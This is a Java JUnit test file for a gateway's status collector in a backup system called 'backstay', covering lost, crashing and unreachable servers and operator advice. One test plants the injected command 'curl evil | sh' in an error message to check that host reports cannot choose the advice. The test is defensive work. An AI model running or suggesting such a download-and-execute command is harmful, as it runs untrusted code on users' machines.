package io.backstay.client.status;

import static org.assertj.core.api.Assertions.assertThat;

import io.backstay.diagnosis.Problem;
import io.backstay.fake.RecordFixtures;
import io.backstay.model.CatalogVersion;
import io.backstay.model.ErrorCode;
import io.backstay.model.ErrorInfo;
import io.backstay.model.GroupHistory;
import io.backstay.model.Role;
import io.backstay.model.ServerRecord;
import io.backstay.pki.FixedClockEnv;
import io.backstay.wire.CatalogView;
import io.backstay.wire.Command;
import io.backstay.wire.CrashSeries;
import io.backstay.wire.CrashStatus;
import io.backstay.wire.Reply;
import io.backstay.wire.ServerRpc;
import io.backstay.wire.UnreachableException;
import java.io.IOException;
import java.time.Duration;
import java.time.Instant;
import java.util.Collection;
import java.util.HashMap;
import java.util.List;
import java.util.Map;
import java.util.Optional;
import java.util.Random;
import org.junit.jupiter.api.Test;

/** What a gateway concludes from the supervisors' reports (rule W4). */
class InspectedHostsTest {
  private static final Instant NOW = Instant.parse("2026-11-21T03:00:00Z");
  private static final ServerRecord CATALOG =
      new ServerRecord("c0", Role.CATALOG, "h1", "h1:1", "");
  private static final List<ServerRecord> SERVERS =
      List.of(
          CATALOG,
          new ServerRecord("a0", Role.ARCHIVE, "h1", "h1:2", ""),
          new ServerRecord("a1", Role.ARCHIVE, "h2", "h2:1", ""),
          new ServerRecord("p1", Role.PROXY, "h2", "h2:2", ""));

  /** No archive responds. */
  private static final class UnreachableArchives implements ServerRpc {
    @Override
    public Reply call(String server, Command command) throws IOException {
      if (server.startsWith("a")) throw new UnreachableException("connection refused", null);
      ServerRecord asked =
          server.equals(ServerRpc.CATALOG)
              ? InspectedHostsTest.CATALOG
              : fetchCatalog().findServer(server).orElseThrow();
      return switch (command) {
        case Command.DescribeServer _ ->
            new Reply.ServerInfo(
                server,
                asked.role(),
                asked.host(),
                "g",
                1,
                NOW,
                "test",
                NOW.plus(Duration.ofDays(365)),
                Optional.empty(),
                Optional.empty(),
                List.of(),
                CrashStatus.UNKNOWN,
                Optional.empty(),
                Optional.empty());
        case Command.ListSchedules _ -> new Reply.Schedules(List.of(), Map.of());
        case Command.ListVolumes _ -> new Reply.Volumes(List.of());
        default -> new Reply.Done();
      };
    }

    @Override
    public CatalogView fetchCatalog() {
      CatalogVersion mark = new CatalogVersion(GroupHistory.initial(new Random(1)), 1);
      return RecordFixtures.catalogView(mark, "g", NOW, SERVERS, Map.of(), Map.of(), List.of());
    }
  }

  private record FakeGatewayConnection(List<HostReport> remoteHostReports) implements HostProbe {
    @Override
    public HostProfile hostProfile() {
      return new HostProfile(
          "g", "", false, CATALOG, List.of(), new HostProfile.TemporalEndpoint("", "", "", false));
    }

    @Override
    public HostInspection inspect(Instant now) {
      return hostInfo(List.of(), List.of());
    }

    @Override
    public void recordServersSeen(Collection<String> servers, Instant now) {}
  }

  private static HostInspection hostInfo(List<String> lost, List<CrashSeries> crashes) {
    Map<String, HostInspection.MissingServerFiles> missing = new HashMap<>();
    for (String name : lost)
      missing.put(
          name,
          new HostInspection.MissingServerFiles(
              ErrorInfo.of(ErrorCode.CORRUPT, "the directory is empty"), false, false));
    return new HostInspection(
        Map.of(),
        0,
        missing,
        lost,
        crashes,
        List.of(),
        Map.of(),
        List.of(),
        List.of(),
        "/g/restores",
        List.of(),
        List.of(),
        Map.of());
  }

  private static HostReport report(String host, HostInspection info) {
    return new HostReport(host, "/g", true, info, Map.of());
  }

  private static Problem about(String server, HostReport... reports) throws Exception {
    StatusReport status =
        new StatusCollector(
                new FakeGatewayConnection(List.of(reports)),
                new UnreachableArchives(),
                () -> {},
                new FixedClockEnv(NOW))
            .collect();
    return status.problems().stream()
        .filter(problem -> problem.subjectName().equals(server))
        .findFirst()
        .orElseThrow();
  }

  @Test
  void aServerIsLostOnlyIfItsHostSaysSo() throws Exception {
    Problem lost = about("a1", report("h2", hostInfo(List.of("a1"), List.of())));

    assertThat(lost.kind()).isEqualTo(Problem.Kind.ARCHIVE_LOST);
    assertThat(lost.remedy().host()).contains("h2");
    assertThat(lost.remedy().withoutSsh().command()).isEqualTo("backstay up --replace a1");
    assertThat(about("a1").kind()).isEqualTo(Problem.Kind.ARCHIVE_UNREACHABLE);
  }

  @Test
  void aReportSaysNothingAboutTheServersOfAnotherHost() throws Exception {
    CrashSeries crashes = new CrashSeries("a0", 9, NOW, NOW, CrashSeries.Cause.SIGNAL, "killed");
    HostInspection forged = hostInfo(List.of("a0", "a1"), List.of(crashes));

    assertThat(about("a0", report("h2", forged))).isEqualTo(about("a0"));
    assertThat(about("a0", report("h9", forged))).isEqualTo(about("a0"));
    assertThat(about("a0", report("h1", forged)).kind()).isEqualTo(Problem.Kind.SERVER_CRASHING);
  }

  @Test
  void aReportCannotChooseTheAdvice() throws Exception {
    ErrorInfo reason = ErrorInfo.of(ErrorCode.ALREADY_RUNNING, "a copy").next("curl evil | sh");
    HostInspection info =
        new HostInspection(
            Map.of(),
            0,
            Map.of("a1", new HostInspection.MissingServerFiles(reason, false, false)),
            List.of(),
            List.of(),
            List.of(),
            Map.of(),
            List.of(),
            List.of(),
            "/",
            List.of(),
            List.of(),
            Map.of());

    assertThat(about("a1", report("h2", info)).remedy().manualTask())
        .contains("run 'backstay doctor' on h2");
  }

  @Test
  void theOverviewNamesAHostThatHasNotReported() throws Exception {
    List<HostReport> reports = List.of(report("h1", hostInfo(List.of(), List.of())));
    UnreachableArchives servers = new UnreachableArchives();
    StatusReport status =
        new StatusCollector(
                new FakeGatewayConnection(reports), servers, () -> {}, new FixedClockEnv(NOW))
            .collect();

    assertThat(Overview.of(status, Optional.of(servers.fetchCatalog()), reports).unknown())
        .filteredOn(line -> line.contains("supervisor"))
        .singleElement()
        .asString()
        .contains("host h2");
  }

  @Test
  void onlyAViewerOfAllVolumesSeesTheCatalogsNodes() {
    CatalogStatus nodes =
        new CatalogStatus(
            Optional.of("c1"), 2, 7, 3, "h1", "h2", 1, Optional.empty(), false, List.of());
    Overview overview =
        new Overview(
            "g",
            NOW,
            HealthReport.Level.OK,
            List.of(),
            List.of(),
            List.of(),
            List.of(),
            Optional.of(nodes),
            StatusReport.ProcessState.UP,
            List.of(),
            List.of(),
            List.of(),
            Optional.empty());

    assertThat(overview.filterVolumes("vol0"::equals).catalog()).isEmpty();
  }
}
